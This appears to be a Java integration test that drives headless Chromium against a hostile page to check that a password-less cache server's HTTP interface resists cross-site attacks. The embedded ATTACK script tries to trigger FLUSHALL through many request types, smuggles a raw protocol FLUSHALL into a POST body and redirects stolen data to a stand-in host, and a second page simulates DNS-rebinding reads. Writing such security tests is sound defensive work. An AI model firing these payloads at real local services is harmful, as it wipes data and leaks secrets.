package io.hydrion.server.http;

import static java.nio.charset.StandardCharsets.UTF_8;
import static org.assertj.core.api.Assertions.assertThat;

import com.sun.net.httpserver.HttpServer;
import io.hydrion.TestServers;
import io.hydrion.testing.Integration;
import io.hydrion.testing.Program;
import java.net.InetAddress;
import java.net.InetSocketAddress;
import java.nio.file.Path;
import java.util.ArrayList;
import java.util.List;
import java.util.concurrent.CompletableFuture;
import java.util.concurrent.TimeUnit;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.Timeout;
import org.junit.jupiter.api.io.TempDir;

/** A hostile page in a real browser attacks a server that has no password. */
@Timeout(120)
@Integration
class ChromiumTest {
  /**
   * An address that the browser treats as a host on the user's network, and to which it sends no
   * Sec-Fetch-Site header.
   */
  private static final String NEIGHBOUR = "192.0.2.1";

  private static final String ATTACK =
      """
      <!doctype html><meta name="referrer" content="no-referrer"><body><script>
      const load = (tag, src) => new Promise(done => {
        document.body.append(Object.assign(document.createElement(tag), {src, onload: done, onerror: done}));
      });
      const send = (url, options) => fetch(url, {mode: 'no-cors', ...options}).catch(() => {});
      const submit = action => new Promise(done => {
        const frame = Object.assign(document.createElement('iframe'), {name: action});
        const form = Object.assign(document.createElement('form'), {action, method: 'post', target: action});
        document.body.append(frame, form);
        frame.onload = done;
        form.submit();
      });
      (async () => {
        for (const host of ['localhost', '127.0.0.1', '0.0.0.0', '[::ffff:127.0.0.1]', 'NEIGHBOUR', 'attacker.test']) {
          const base = `http://${host}:HTTP_PORT`;
          await Promise.all([
            load('img', base + '/flushall'),
            load('iframe', base + '/flushall?_token=any'),
            load('script', base + '/cache/script'),
            send(base + '/flushall', {method: 'HEAD'}),
            send(base + '/dbsize', {headers: {'user-agent': 'curl'}}),
            send(base, {method: 'POST', body: '["FLUSHALL"]'}),
            send(base + '/cache/script', {method: 'DELETE', mode: 'cors'}),
            submit(base + '/flushall')]);
        }
        await send('http://127.0.0.1:RESP_PORT', {method: 'POST', body: '\\r\\nFLUSHALL\\r\\n'});
        location = 'http://friend.test:' + location.port + '/friend?' + (window.stolen ?? 'nothing');
      })();
      </script>
      """;

  /**
   * A page that is allowed to read the server's responses, as after DNS rebinding. Its last request
   * proves that the browser can reach the server.
   */
  private static final String READER =
      """
      <!doctype html><script>
      const read = async (host, headers) =>
        (await fetch(`http://${host}:HTTP_PORT/strlen/script`, {headers})).status;
      Promise.all([read('attacker.test'), read('attacker.test', {authorization: 'Bearer any'}), read('NEIGHBOUR')])
        .catch(String)
        .then(statuses => fetch('/report', {method: 'POST', body: location.search + ' ' + statuses}));
      </script>
      """;

  @TempDir Path directory;

  @Test
  void hostilePage_neitherWritesNorReads() throws Exception {
    HttpServer site =
        HttpServer.create(new InetSocketAddress(InetAddress.getLoopbackAddress(), 0), 0);
    int sitePort = site.getAddress().getPort();
    try (HttpServerFixture http = new HttpServerFixture("protected-mode", "no")) {
      TestServers.settings(http.server).set("http-cors-origin", "http://friend.test:" + sitePort);
      http.server.client().call("CACHE.SET", "script", "stolen = 'secret'", "text/javascript");
      CompletableFuture<String> report = new CompletableFuture<>();
      serve(site, "/", ATTACK, http);
      serve(site, "/friend", READER, http);
      site.createContext(
          "/report",
          call -> report.complete(new String(call.getRequestBody().readAllBytes(), UTF_8)));
      site.start();

      String result = browse("http://attacker.test:" + sitePort + "/", report);

      assertThat(http.get("/info/commandstats"))
          .contains("cmdstat_strlen:calls=1,")
          .doesNotContain("flushall", "dbsize", "cache.get", "cmdstat_del");
      assertThat(result).isEqualTo("?nothing 403,403,200");
    } finally {
      site.stop(0);
    }
  }

  private static void serve(HttpServer site, String path, String page, HttpServerFixture target) {
    byte[] bytes =
        page.replace("HTTP_PORT", "" + target.server.httpPort())
            .replace("RESP_PORT", "" + target.server.port())
            .replace("NEIGHBOUR", NEIGHBOUR)
            .getBytes(UTF_8);
    site.createContext(
        path,
        call -> {
          call.getResponseHeaders().set("content-type", "text/html");
          call.sendResponseHeaders(200, bytes.length);
          call.getResponseBody().write(bytes);
          call.close();
        });
  }

  /**
   * Opens a page in Chromium and waits for it to report its results. Every host name resolves to
   * this machine, as after DNS rebinding.
   */
  private String browse(String url, CompletableFuture<String> report) throws Exception {
    List<String> command =
        new ArrayList<>(
            List.of(
                "--headless",
                "--disable-gpu",
                "--disable-quic",
                "--no-first-run",
                "--no-proxy-server",
                "--disable-background-networking",
                "--disable-component-update",
                "--disable-sync",
                "--host-resolver-rules=MAP * 127.0.0.1",
                "--user-data-dir=" + directory.resolve("profile")));
    if (System.getProperty("user.name").equals("root")) {
      command.add("--no-sandbox"); // as root, Chromium starts only without its sandbox
    }
    command.add(url);
    Process browser =
        Program.CHROMIUM
            .command(command)
            .redirectErrorStream(true)
            .redirectOutput(directory.resolve("log").toFile())
            .start();
    try {
      return report.get(90, TimeUnit.SECONDS);
    } finally {
      List<ProcessHandle> children = browser.descendants().toList();
      children.forEach(ProcessHandle::destroyForcibly);
      browser.destroyForcibly().waitFor();
    }
  }
}
